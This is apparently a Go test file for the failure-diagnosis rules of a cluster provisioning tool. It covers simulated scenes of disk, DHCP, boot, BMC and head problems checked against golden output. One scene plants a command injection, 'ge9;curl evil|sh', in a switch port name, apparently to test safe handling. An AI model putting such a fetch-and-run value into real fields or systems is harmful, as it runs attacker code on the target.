package diagnosis

import (
	"fmt"
	"net/netip"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/hashicorp/raft"

	"github.com/clustervision/luna/api"
	"github.com/clustervision/luna/boot"
	"github.com/clustervision/luna/fsm"
	"github.com/clustervision/luna/internal/golden"
	"github.com/clustervision/luna/internal/install/problem"
	"github.com/clustervision/luna/internal/node/boothistory"
	"github.com/clustervision/luna/internal/text/finding"
	"github.com/clustervision/luna/internal/text/released"
	"github.com/clustervision/luna/inventory"
	"github.com/clustervision/luna/test/kit"
)

// now is the time of the request in the tests.
var now = time.Date(2026, 1, 2, 15, 0, 0, 0, time.UTC)

// cluster has a network with DHCP, an osimage with a version, a group, four nodes and a switch.
type cluster struct {
	*fsm.Machine
	index uint64
	facts Facts
}

const objects = `{
	"networks": {"cluster": {"network": "10.30.0.0/16", "dhcp_range": "10.30.128.1-10.30.140.255"}, "ipmi": {"network": "10.31.0.0/16"}, "storage": {"network": "10.50.0.0/16"}},
	"osimages": {"compute": {"path": "/images/compute", "kernver": "6.1"}, "empty": {"path": "/images/empty", "kernver": "6.1"}},
	"bmcsetups": {"base": {}},
	"groups": {"compute": {"osimage": "compute", "bmcsetup": "base", "interfaces": {"BOOTIF": {"4": "cluster"}, "BMC": {"4": "ipmi"}}}},
	"switches": {"sw1": {"network": "ipmi"}},
	"nodes": {
		"node001": {"group": "compute", "mac": "52:54:00:00:00:01"},
		"node002": {"group": "compute", "mac": "52:54:00:00:00:02"},
		"node003": {"group": "compute", "mac": "52:54:00:00:00:03"},
		"node004": {"group": "compute", "mac": "52:54:00:00:00:04"}
	}
}`

func newCluster(t testing.TB) *cluster {
	c := &cluster{Machine: fsm.New()}
	artifact := inventory.Artifact{SHA256: strings.Repeat("a", 64), Size: 1, Descriptor: []byte("{}")}
	c.do(t, 48*time.Hour, inventory.InitCluster{
		Cluster: inventory.Cluster{
			UUID: "0123456789abcdef", ClusterSettings: kit.Settings("10.30.255.254"),
			Secrets: inventory.Secrets{CACert: "c", CAKey: "k", GossipKey: make([]byte, 32), BootKey: make([]byte, 32)},
		},
		Head: inventory.Head{Name: "h1", Address: netip.MustParseAddr("10.30.255.254"), Addresses: []netip.Prefix{netip.MustParsePrefix("10.30.255.254/16")}},
	})
	c.change(t, 47*time.Hour, objects)
	c.do(t, 46*time.Hour, inventory.PublishVersion{OSImage: "compute", Head: "h1", Version: inventory.ImageVersion{
		ID: "0123456789abcdef", Created: now.Add(-46 * time.Hour), KernVer: "6.1", Root: artifact, Kernel: artifact, Initrd: artifact,
	}})
	c.do(t, 46*time.Hour, inventory.AssignDuties{DHCP: map[string]string{"cluster": "h1"}})
	return c
}

// do applies a command at a time before now.
func (c *cluster) do(t testing.TB, ago time.Duration, command inventory.Command) {
	t.Helper()
	b, err := inventory.Envelope{Asker: inventory.Asker{By: "eva"}, At: now.Add(-ago), Command: command}.Encode()
	if err != nil {
		t.Fatal(err)
	}
	c.index++
	if r := c.Apply(&raft.Log{Index: c.index, Data: b}).(inventory.Result); r.Error != nil {
		t.Fatalf("%s: %v", inventory.Verb(command), r.Error)
	}
}

func (c *cluster) change(t testing.TB, ago time.Duration, document string) {
	t.Helper()
	if document != "" {
		c.do(t, ago, inventory.Apply{Document: kit.Document(document)})
	}
}

// report records a stage of node001.
func (c *cluster) report(t *testing.T, ago time.Duration, s inventory.Status) {
	t.Helper()
	s.Time, s.Head = now.Add(-ago), "h1"
	c.do(t, ago, inventory.RecordStatus{Statuses: []inventory.NodeStatus{{Name: "node001", Status: s}}})
}

// explain returns the findings for the cluster. All nodes except node001 are up.
func (c *cluster) explain(state api.NodeState, selected ...string) []api.Finding {
	f := c.facts
	f.Now, f.Inventory, f.Selected = now, c.View(), selected
	state.Name = "node001"
	f.States = []api.NodeState{state}
	for n := range f.Inventory.Nodes() {
		if n.Name != state.Name {
			f.States = append(f.States, api.NodeState{Name: n.Name, State: api.NodeUp, Since: now.Add(-time.Hour)})
		}
	}
	return Explain(f)
}

// scene is a situation for which a rule is the first to apply.
type scene struct {
	rule     string
	document string             // changes 40 minutes before now
	reports  []inventory.Status // of node001, in the last minutes: the last report came 12 minutes before now
	state    string             // of node001; stalled by default
	events   []api.Event        // of node001, in the last minute, one per second
	selected []string           // arguments of luna why
	facts    func(*Facts)
	version  *inventory.ImageVersion   // replaces the version of the osimage
	hardware *inventory.HardwareRecord // of node001
}

func failed(stage, message string) []inventory.Status {
	return []inventory.Status{{Stage: boot.StageBootRequest}, {Stage: stage, Failed: true, Message: message}}
}

const (
	otherOwner = "sdb has the kept /data of a different node or cluster"
	toAdopt    = ". To keep the data: luna node adopt node001"
)

func refusedDisks(reason string) []inventory.Status {
	return failed("install.checkdisks", "disk sda (100G, sata): matches; empty\ndisk sdb (100G, sata): matches; has the signature xfs\n"+
		"nothing was written to the disks: "+reason+". The node waits until a script, the image or the group changes")
}

func stages(names ...string) []inventory.Status {
	var all []inventory.Status
	for _, name := range names {
		all = append(all, inventory.Status{Stage: name, Version: "0123456789abcdef"})
	}
	return all
}

func console(lines ...string) func(*Facts) {
	return func(f *Facts) { f.Console = map[string][]string{"node001": lines} }
}

func refusesPort22(consoleLines ...string) func(*Facts) {
	return func(f *Facts) {
		console(consoleLines...)(f)
		f.RefusesSSH = map[string]bool{"node001": true}
	}
}

func warning(text string) func(*Facts) {
	return func(f *Facts) { f.Cluster.Warnings = []string{text} }
}

func lowLimit(f *Facts) {
	const text = "net.ipv4.neigh.default.gc_thresh3 is 1024, but the 2000 addresses in the networks of the head need 2500"
	subjects := finding.Subjects{"setting": "net.ipv4.neigh.default.gc_thresh3", "value": "1024", "needed": "2500", "advised": "5000"}
	f.Cluster.Findings = []finding.Warning{finding.From("h1", finding.KernelLimit.New(text, subjects))}
}

func power(r api.PowerResult) func(*Facts) {
	return func(f *Facts) { f.Power = map[string]api.PowerResult{"node001": r} }
}

func stranger(mac inventory.MAC) func(*Facts) {
	return func(f *Facts) {
		f.Machines = []api.Machine{{MAC: mac, Network: "cluster", Firmware: "PXE, BIOS", First: now.Add(-time.Minute), Last: now.Add(-10 * time.Second)}}
	}
}

var (
	address  = netip.MustParseAddr("10.30.0.1")
	offer    = api.Event{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe", Accepted: true}
	loader   = api.Event{Type: api.EventFile, Network: "cluster", Address: address, File: "undionly.kpxe", Sent: 70_000, Size: 70_000}
	ipxe     = api.Event{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "iPXE, BIOS", File: "tftp://10.30.255.255/first/TICKET", Accepted: true}
	dhcpOnly = stages(inventory.StageAddress)
	fromDisk = inventory.Status{Stage: boot.StageBootRequest, Message: boot.MessageLocalBoot}

	httpOffer = api.Event{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "HTTP, UEFI x86-64", File: "http://10.30.255.254:7050/ipxe.efi"}
)

const localBoot = `{"nodes": {"node001": {"localboot": true}}}`

var scenes = []scene{
	{rule: "disks-kept", state: api.NodeFailed, reports: refusedDisks("the kept /data is ext4, but the layout has xfs. The node would lose its own kept /data. To permit this: luna node reinstall node001 --erase-kept=/data")},
	{rule: "disks-not-permitted", state: api.NodeFailed, reports: refusedDisks("2 disks match for /, but the count is 1. To permit this: luna node reinstall node001 --wipe")},
	{rule: "disks-old-advice", state: api.NodeFailed, reports: refusedDisks(otherOwner + toAdopt + ". To permit this: luna node reinstall node001 --wipe --erase-kept=/data")},
	{rule: "disks-of-another-node", state: api.NodeFailed, reports: refusedDisks(otherOwner + toAdopt + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
	{
		rule: "disks-other-card", state: api.NodeFailed, document: `{"nodes": {"node001": {"other_macs": ["52:54:00:00:01:01"]}}}`,
		reports: failed("install.checkdisks", "the machine has the card 52:54:00:00:01:01 of other_macs, but not the mac of the node"),
	},
	{rule: "disks-used-before", state: api.NodeFailed, reports: refusedDisks(otherOwner + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
	{rule: "disks-installed", state: api.NodeFailed, reports: refusedDisks("sda has a finished installation. To permit this: luna node reinstall node001")},
	{rule: "disks-unsuitable", state: api.NodeFailed, reports: refusedDisks("2 of 3 disks for / were found")},
	{rule: "service-mode", document: `{"nodes": {"node001": {"service": true}}}`, reports: []inventory.Status{{Stage: boot.StageBootRequest, Message: boot.MessageService}}, state: api.NodeService},
	{rule: "netboot", reports: startedMemtest, state: api.NodeNetboot, selected: []string{"node001"}},
	{rule: "netboot-permanent", document: `{"netboots": {"memtest": {}}, "nodes": {"node001": {"netboot": "memtest"}}}`, reports: startedMemtest, state: api.NodeNetboot, selected: []string{"node001"}},
	{rule: "netboot-failed", reports: failed(boot.StageBootRequest, "netboot entry 'memtest' has failed"), state: api.NodeFailed},
	{rule: "netboot-data", reports: failed(boot.StageBootRequest, released.ForeignData), state: api.NodeFailed},
	{rule: "no-mac", document: `{"nodes": {"node001": {"mac": null}}}`, state: api.NodeNew, facts: stranger("52:54:00:aa:bb:cc")},
	{rule: "no-boot-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": ""}}}}}`, state: api.NodeNew},
	{rule: "unreachable-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": "storage"}}}}}`, reports: failed(boot.StageBootRequest, "the nodes of group 'compute' boot from …"), state: api.NodeFailed},
	{rule: "no-dhcp", document: `{"networks": {"cluster": {"dhcp_range": null}}}`, state: api.NodeNew},
	{rule: "no-dhcp-head", reports: dhcpOnly, facts: func(f *Facts) { f.Cluster.Heads = []api.Head{{Name: "h1", State: "failed"}} }},
	{rule: "wrong-node-pin", document: `{"nodes": {"node001": {"version": "9999999999999999"}}}`, reports: failed(boot.StageBootRequest, "node 'node001' has version=9999999999999999"), state: api.NodeFailed},
	{rule: "wrong-group-pin", document: `{"groups": {"compute": {"version": "9999999999999999"}}}`, reports: failed(boot.StageBootRequest, "group 'compute' has version=9999999999999999"), state: api.NodeFailed},
	{rule: "all-withdrawn", document: `{"osimages": {"compute": {"withdrawn": "0123456789abcdef"}}}`, reports: failed(boot.StageBootRequest, "all versions of osimage 'compute' are withdrawn"), state: api.NodeFailed},
	{rule: "image-not-packed", document: `{"groups": {"compute": {"osimage": "empty"}}}`, reports: failed(boot.StageBootRequest, "osimage 'empty' is not built"), state: api.NodeFailed},
	{rule: "memory", reports: failed(boot.StagePartScript, "the installation needs 271 MiB of memory, but only 166 of 900 MiB are free"), state: api.NodeFailed},
	{rule: "disk-missing", document: `{"groups": {"compute": {"partscript": "wipefs -a /dev/nvme0n1"}}}`, reports: failed(boot.StagePartScript, "wipefs: error: /dev/nvme0n1: No such file or directory\nthe partscript failed: exit status 1"), state: api.NodeFailed},
	{rule: "disk-full", reports: failed(boot.StageUnpack, "write /sysroot/usr/lib/x: No space left on device"), state: api.NodeFailed},
	{rule: "disk-busy", reports: failed(boot.StagePartScript, "wipefs: error: /dev/sda: probing initialization failed: Device or resource busy"), state: api.NodeFailed},
	{rule: "disk-has-data", reports: failed(boot.StagePartScript, "mkfs.xfs: /dev/sda1 appears to contain an existing filesystem (ext4)."), state: api.NodeFailed},
	{rule: "disk-error", reports: failed(boot.StageUnpack, "write /sysroot/etc/x: input/output error"), state: api.NodeFailed},
	{rule: "nothing-mounted", reports: failed(boot.StagePartScript, "nothing is mounted on /sysroot: the partscript must mount the node's root there"), state: api.NodeFailed},
	{rule: "command-missing", reports: failed(boot.StagePartScript, "/tmp/luna/partscript: line 2: parted: command not found\nthe partscript failed: exit status 127"), state: api.NodeFailed},
	{rule: "script-syntax", reports: failed(boot.StagePostScript, "/tmp/luna/postscript: line 7: syntax error: unexpected end of file"), state: api.NodeFailed},
	{rule: "clock", reports: stages(boot.StageBootRequest), facts: console("no head has a plan: tls: failed to verify certificate: x509: certificate has expired or is not yet valid")},
	{rule: "clock", reports: failed(boot.StagePostScript, "curl: (60) SSL certificate problem: certificate is not yet valid\nthe postscript failed: exit status 60"), state: api.NodeFailed},
	{rule: "script-failed", reports: failed(boot.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\n1\n2\n3\n4\nthe postscript failed: exit status 3"), state: api.NodeFailed},
	{rule: "name-resolution", reports: failed(boot.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\nthe postscript failed: exit status 6"), state: api.NodeFailed},
	{rule: "server-unreachable", reports: failed(boot.StagePostScript, "curl: (7) Failed to connect to 10.9.9.9 port 80: No route to host\nthe postscript failed: exit status 7"), state: api.NodeFailed},
	{rule: "download-damaged", reports: failed(boot.StageDownload, "the data does not have the hash in the descriptor"), state: api.NodeFailed},
	{rule: "download-stalled", reports: failed(boot.StageDownload, "no data received for 1m0s, at 38 % (last error: )"), state: api.NodeFailed},
	{rule: "kernel-panic", reports: stages(boot.StageBootRequest), facts: console("[ 11.9] nvidia: probe failed", "[ 11.9] Kernel panic - not syncing: Fatal exception", "[ 12.0] ---[ end trace ]---")},
	{rule: "boot-order", facts: console("Reboot and Select proper Boot device"), state: api.NodeDown, reports: stages(boot.StageSuccess)},
	{rule: "emergency-mode", facts: console("You are in emergency mode. After logging in, type"), state: api.NodeDown, reports: stages(boot.StageSuccess)},
	{rule: "fstab", facts: console("[FAILED] Failed to mount data.mount - /data.", "You are in emergency mode."), state: api.NodeDown, reports: stages(boot.StageSuccess)},
	{rule: "library-missing", reports: stages(boot.StageSuccess), facts: console("/sbin/init: error while loading shared libraries: libmount.so.1: cannot open", "Kernel panic - not syncing: Attempted to kill init!")},
	{rule: "sshd-configuration", state: api.NodeUp, reports: stages(boot.StageSuccess), facts: refusesPort22("sshd[311]: /etc/ssh/sshd_config: line 9: Bad configuration option: UseDSN")},
	{rule: "no-link", reports: stages(boot.StageBootRequest), facts: console("network: no network interface has a link after 30s")},
	{rule: "killed", reports: stages(boot.StageDownload), facts: console("Out of memory: Killed process 812 (luna-install) total-vm:1")},
	{rule: "hardware", reports: stages(boot.StageDownload), facts: console("mce: [Hardware Error]: CPU 3: Machine Check: 0 Bank 5")},
	{rule: "no-init", reports: failed("install.handover", "cannot start the system of osimage 'compute': /sbin/init: no such file or directory. The node waits until a script, the image or the group changes"), state: api.NodeFailed},
	{rule: "script-failed", reports: failed(boot.StagePreScript, "checking\nthe prescript failed: exit status 3"), state: api.NodeFailed},
	{rule: "stage-failed", reports: failed(boot.StageSetNet, "write /etc/hostname: strange"), state: api.NodeFailed},
	{rule: "power-off", reports: stages(boot.StageDownload), facts: power(api.PowerResult{Node: "node001", Power: "off", Head: "h1"})},
	{rule: "foreign-dhcp", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventForeign, Network: "cluster", Server: netip.MustParseAddr("10.30.9.9")}, offer}},
	{rule: "address-in-use", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "a machine found its address in use by another"}}},
	{rule: "dhcp-refused", events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "10.30.0.1 is leased"}}, state: api.NodeNew},
	{rule: "unknown-relay", events: []api.Event{{Type: api.EventDHCP, Failed: true, Message: "the DHCP relay 10.40.0.1 is in no network of Luna"}}, state: api.NodeNew},
	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Failed: true, Message: "the network has no DHCP range for unknown machines"}}, state: api.NodeNew},
	{rule: "wrong-network", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "storage", Address: address, Firmware: "PXE, BIOS"}, loader}},
	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Firmware: "PXE, BIOS"}}, state: api.NodeNew},
	{rule: "no-loader", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, UEFI ARM 64 (11)"}}},
	{rule: "offer-ignored", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe"}}},
	{rule: "loader-not-requested", reports: dhcpOnly, events: []api.Event{offer, offer}},
	{rule: "file-refused", reports: dhcpOnly, events: []api.Event{offer, loader, {Type: api.EventFile, File: "/status", Failed: true, Message: "node 'node001': the boot token has expired"}}},
	{rule: "file-incomplete", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventFile, File: "undionly.kpxe", Sent: 1400, Size: 70_000, Failed: true}}},
	{rule: "loader-not-started", reports: dhcpOnly, events: []api.Event{offer, loader}},
	{rule: "loader-not-started", document: `{"groups": {"compute": {"bmcsetup": ""}}}`, reports: dhcpOnly, events: []api.Event{offer, loader, httpOffer}},
	{rule: "script-not-requested", reports: dhcpOnly, events: []api.Event{offer, loader, ipxe}},
	{rule: "script-not-requested", reports: dhcpOnly, events: []api.Event{offer, loader, ipxe, {Type: api.EventFile, File: "first/TICKET", Sent: 300, Size: 300}, ipxe}},
	{rule: "installer-silent", reports: stages(inventory.StageAddress, boot.StageBootRequest)},
	{rule: "restarts-after-installation", state: api.NodeLooping, reports: stages(boot.StageBootRequest, boot.StageSuccess, boot.StageBootRequest, boot.StageSuccess, boot.StageBootRequest, boot.StageRequest)},
	{rule: "restarts-after-installation", state: api.NodeLooping, reports: stages(boot.StageBootRequest, boot.StageSuccess, boot.StageBootRequest, boot.StageSuccess, boot.StageBootRequest)},
	{rule: "restarts-during-installation", state: api.NodeLooping, reports: stages(boot.StageBootRequest, boot.StageRequest, boot.StageBootRequest, boot.StageRequest)},
	{rule: "wrong-mac", state: api.NodeNew, facts: stranger("52:54:00:00:00:0a")},
	{rule: "unknown-mac", state: api.NodeNew, facts: stranger("3c:ec:ef:12:34:56")},
	{rule: "no-request", state: api.NodeNew, facts: func(f *Facts) {
		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 7, PortName: "ge7", MAC: "52:54:00:00:00:01", Node: "node001"}}
	}},
	{rule: "no-connection", state: api.NodeNew},
	{rule: "boot-not-begun", state: api.NodeNew, facts: func(f *Facts) {
		f.Events = []api.Event{{Type: api.EventDHCP, Time: now.Add(-3 * time.Second), Node: "node001", Head: "h1", Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe"}}
	}},
	{rule: "boots-from-disk", state: api.NodeNew, facts: stranger("52:54:00:00:00:10"), events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Accepted: true}}},
	{rule: "stopped-answering", state: api.NodeDown, reports: stages(boot.StageSuccess)},
	{rule: "no-power", state: api.NodeDown, reports: stages(boot.StageSuccess), facts: power(noAnswer)},
	{rule: "never-up", reports: stages(boot.StageSuccess)},
	{rule: "never-up", document: `{"groups": {"compute": {"bmcsetup": "", "interfaces": {"ib0": {"4": "storage"}}}}}`, reports: stages(boot.StageSuccess)},
	{rule: "no-ssh", state: api.NodeUp, reports: stages(boot.StageSuccess), facts: refusesPort22()},
	{rule: "emergency-mode", state: api.NodeUp, reports: stages(boot.StageSuccess), facts: refusesPort22("You are in emergency mode. After logging in, type")},
	{rule: "disk-silent", document: localBoot, reports: append(stages(boot.StageSuccess), fromDisk)},
	{rule: "disk-silent", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("grub rescue>", "Luna: node001 boots from its own disk", "PXE-E61: Media test failure")},
	{rule: "disk-not-bootable", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("Luna: node001 boots from its own disk", "grub rescue>")},
	{rule: "kernel-panic", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("Kernel panic - not syncing: VFS: Unable to mount root fs")},
	{rule: "power-off", document: `{"groups": {"compute": {"partscript": "mkfs.ext4 /dev/sda"}}}`, state: api.NodeOff, selected: []string{"node001"}},
	{rule: "script-hangs", reports: stages(boot.StageBootRequest, boot.StageRequest, boot.StagePartScript)},
	{rule: "installer-stopped", reports: stages(boot.StageBootRequest, boot.StageRequest, boot.StageUnpack)},
	{rule: "unexplained", reports: dhcpOnly},
	{rule: "critical-health", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Power: "on", Reading: &api.BMCReading{Health: "Critical", Events: []api.BMCEvent{{Time: now, Message: "Fan 3 has failed."}}}})},
	{rule: "bmc-certificate", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Error: "another certificate", BMC: &api.BMCReport{Certificate: "b", Pinned: "a"}})},
	{rule: "bmc-system", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Error: "10.31.0.1:443 manages 2 computer systems: select one of Node0, Node1 with `luna node set NODE bmc_system=ID`"})},
	{rule: "unexplained", reports: dhcpOnly, facts: power(api.PowerResult{Node: "node001", Silent: true, Slow: true, Error: "the BMC does not answer"})},
	{rule: "bmc-silent", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Head: "h1", Silent: true, Error: "the BMC does not answer: there is no machine at 10.31.0.1: check the cable and the address"})},
	{rule: "bmc-error", state: api.NodeUp, facts: power(api.PowerResult{Node: "node001", Head: "h1", Error: "the BMC refuses user and password: 10.31.0.1 has another password for user \"ladmin\""})},
	{rule: "failed-command", state: api.NodeUp, reports: []inventory.Status{{Stage: boot.StageSuccess, Run: "r", Number: 1, Problems: []string{"postscript: line 3: grub2-install /dev/sda: exit 127"}}}},
	{rule: "missing-interface", state: api.NodeUp, reports: []inventory.Status{{
		Stage: boot.StageSuccess, Run: "r", Number: 1,
		Problems: []string{"interface ib0 is missing: the node has only eno1, ibp65s0"}, Topics: []problem.Topic{{Kind: problem.Card, Subject: "ib0"}},
	}}},
	{rule: "failed-setup", state: api.NodeUp, reports: []inventory.Status{{Stage: boot.StageSuccess, Run: "r", Number: 1, Problems: []string{"file /etc/motd: the head cannot render the file"}}}},
	{rule: "never-installed", state: api.NodeUp, selected: []string{"node001"}, reports: []inventory.Status{{Up: true, UpSince: now.Add(-time.Minute)}}},
	{rule: "shared-port", state: api.NodeUp, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}, "node002": {"switch": "sw1", "port": "7"}}}`},
	{rule: "wrong-port", state: api.NodeUp, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}}}`, facts: func(f *Facts) {
		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 9, PortName: "ge9;curl evil|sh", MAC: "52:54:00:00:00:01", Node: "node001"}}
	}},
	{rule: "old-version", state: api.NodeUp},
	{rule: "unknown-machine", state: api.NodeUp, facts: stranger("3c:ec:ef:12:34:56")},
	{rule: "no-quorum", state: api.NodeUp, facts: warning("there is no leader, so nothing can be changed: 2 of 3 voters do not answer")},
	{rule: "head-failed", state: api.NodeUp, facts: warning("h2: does not answer since 2026-01-02 14:00:00")},
	{rule: "head-cut-off", state: api.NodeUp, facts: warning("h2: has no contact to a leader for 70 s: it accepts no changes, and still boots known nodes")},
	{rule: "head-address", state: api.NodeUp, facts: warning("h2: address: no active interface has the address 10.30.255.252 of this head")},
	{rule: "head-moved", state: api.NodeUp, facts: warning("h2: address: this head has moved from 10.30.255.252 to 10.40.255.252, and has found no leader since")},
	{rule: "head-clock", state: api.NodeUp, facts: warning("h2: its clock is 2h0m0s ahead of the other heads: synchronize it (NTP)")},
	{rule: "head-disk", state: api.NodeUp, facts: warning("h2: the disk of /var/lib/luna is 97 % full, 812 MiB are free: make room")},
	{rule: "image-lost", state: api.NodeUp, facts: func(f *Facts) {
		const text = ": 0123456789abcdef: no head holds it any more (its file is gone): nodes cannot boot it: run `luna osimage pack compute` on the head that has the image directory"
		f.Cluster.Warnings = []string{"h1" + text, "h2" + text}
	}},
	{rule: "no-route", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventFile, File: "undionly.kpxe", Size: 74213, Failed: true, Message: "sendto: network is unreachable"}}},
	{rule: "no-route", reports: dhcpOnly, events: []api.Event{offer}, facts: warning("h1: no route leads to network 'cluster' (10.30.0.0/16), so the head cannot send files to its machines")},
	{rule: "head-has-node-address", state: api.NodeUp, facts: warning("head 'h2' has the address 10.30.0.1, which belongs to node 'node001'. DHCP does not give out this address")},
	{rule: "head-has-device-address", state: api.NodeUp, facts: warning("head 'h2' has the address 10.31.0.5, which belongs to switch 'sw1'. DHCP does not give out this address")},
	{rule: "node-address-conflict", state: api.NodeUp, selected: []string{"node001"}, facts: warning("h1: several machines answer for the address 10.30.0.1 of node 'node001': 52:54:00:00:00:01, 52:54:00:00:00:99")},
	{rule: "head-address-conflict", state: api.NodeUp, facts: warning("h1: another machine answers for the address 10.30.255.254 of head 'h1': 52:54:00:00:00:99")},
	{rule: "head-netmask", state: api.NodeUp, facts: warning("head 'h1' has the address 10.30.255.254/8, but network 'cluster' is 10.30.0.0/16. Nodes boot")},
	{rule: "kernel-limit", state: api.NodeUp, facts: lowLimit},
	{rule: "router-not-managed", state: api.NodeUp, facts: warning("h1: router on eth0: the IPv6 router fe80::1 advertises without the managed flag")},
	{rule: "dns-forwarder", state: api.NodeUp, facts: warning("h1: the DNS forwarder 10.30.255.1 does not answer")},
	{rule: "pool-full", state: api.NodeUp, facts: warning("every address of the DHCP range 10.30.128.1-10.30.128.9 of network 'cluster' is leased: machines that are not in the inventory cannot boot")},
	{rule: "warning", state: api.NodeUp, facts: warning("the credential of 'eva' expires at 2026-01-20: luna cluster credential eva")},
}

// findings returns the findings for a scene as text.
func (c scene) findings(t *testing.T) []api.Finding {
	t.Helper()
	s := newCluster(t)
	if c.version != nil {
		s.do(t, 45*time.Hour, inventory.PublishVersion{OSImage: "compute", Head: "h1", Version: *c.version})
	}
	if c.hardware != nil {
		n, _ := s.View().Node("node001")
		record := *c.hardware
		record.Node = n.ID
		s.do(t, 44*time.Hour, inventory.RecordStatus{Hardware: []inventory.HardwareRecord{record}})
	}
	s.change(t, 40*time.Minute, c.document)
	for i, r := range c.reports {
		s.report(t, 12*time.Minute+time.Duration(len(c.reports)-1-i)*time.Second, r)
	}
	for i, e := range c.events {
		e.Time, e.Node, e.Head = now.Add(time.Duration(i-60)*time.Second), "node001", "h1"
		e.Last = e.Time
		s.facts.Events = append(s.facts.Events, e)
	}
	if c.facts != nil {
		c.facts(&s.facts)
	}
	state := api.NodeState{State: c.state, Since: now.Add(-12 * time.Minute), Boots: 4, Version: "0123456789abcdef", Outdated: c.rule == "old-version"}
	if state.Outdated {
		state.Wanted = "fedcba9876543210"
	}
	if state.State == "" {
		state.State = api.NodeStalled
	}
	if len(c.reports) > 0 {
		state.Stage = c.reports[len(c.reports)-1].Stage
		state.Netboot = boothistory.Netboot(&c.reports[len(c.reports)-1])
	} else if c.state == api.NodeNew {
		state.Since = time.Time{}
	}
	return s.explain(state, c.selected...)
}

var startedMemtest = []inventory.Status{{Stage: boot.StageBootRequest, Message: boothistory.NetbootMessage(&inventory.Netboot{Name: "memtest"})}}

// TestRules verifies that each rule applies in its scene, and compares the texts with testdata/findings.txt.
func TestRules(t *testing.T) {
	var text strings.Builder
	tested := map[string]bool{}
	for _, c := range slices.Concat(secureBootScenes(), scenes) {
		tested[c.rule] = true
		writeFinding(&text, ruleFor(t, c.rule, c.findings(t)))
	}
	golden.Check(t, "testdata/findings.txt", text.String())
	for _, r := range rules {
		if !tested[r.name] && !slices.Contains(testedApart, r.name) {
			t.Errorf("rule %s has no scene", r.name)
		}
	}
}

// The heading alone must tell two causes apart, and leave room for the names of nodes in a line.
func TestEachRuleHasItsOwnHeading(t *testing.T) {
	const longest = 56
	ruleOf := map[string]string{}
	for _, r := range rules {
		if r.heading == "" || len(r.heading) > longest {
			t.Errorf("rule %s has the heading %q, want 1 to %d characters", r.name, r.heading, longest)
		}
		words := inBraces.ReplaceAllString(r.heading, "")
		if other, isTaken := ruleOf[words]; isTaken {
			t.Errorf("the rules %s and %s share the heading %q", other, r.name, r.heading)
		}
		ruleOf[words] = r.name
	}
}

// testedApart lists the rules with a test of their own, here or in agent/status.
var testedApart = []string{"failed-redeployment", "failed-change", "disks-without-tools", "other-architecture", "installer-too-old", "image-not-replicated", "not-promoted", "address-retired", "earlier-machine", "exchanged-machines", "slow-download", "booting", "network-silent", "disk-skipped", "restarts-from-disk"}

func writeFinding(b *strings.Builder, f api.Finding) {
	fmt.Fprintf(b, "== %s (%s) %v %v\n%s\n%s\n", f.Rule, f.State, f.Nodes, f.Machines, f.Problem, f.Cause)
	for _, e := range slices.Concat(f.Output, f.Evidence) {
		fmt.Fprintf(b, "  - %s\n", e)
	}
	for _, c := range f.Changes {
		fmt.Fprintf(b, "  changed by %d (%s): %v %v\n", c.ID, c.By, c.Objects, c.Fields)
	}
	for _, r := range f.Remedies {
		fmt.Fprintf(b, "  %s  # %s\n", r.Command, r.Effect)
	}
}

// After a restart by an administrator, a node is booting before its first request.
func TestSymptomWithoutStage(t *testing.T) {
	var n node
	if n.state.State = api.NodeBooting; n.symptom() != "is booting" {
		t.Errorf("the node %s", n.symptom())
	}
}
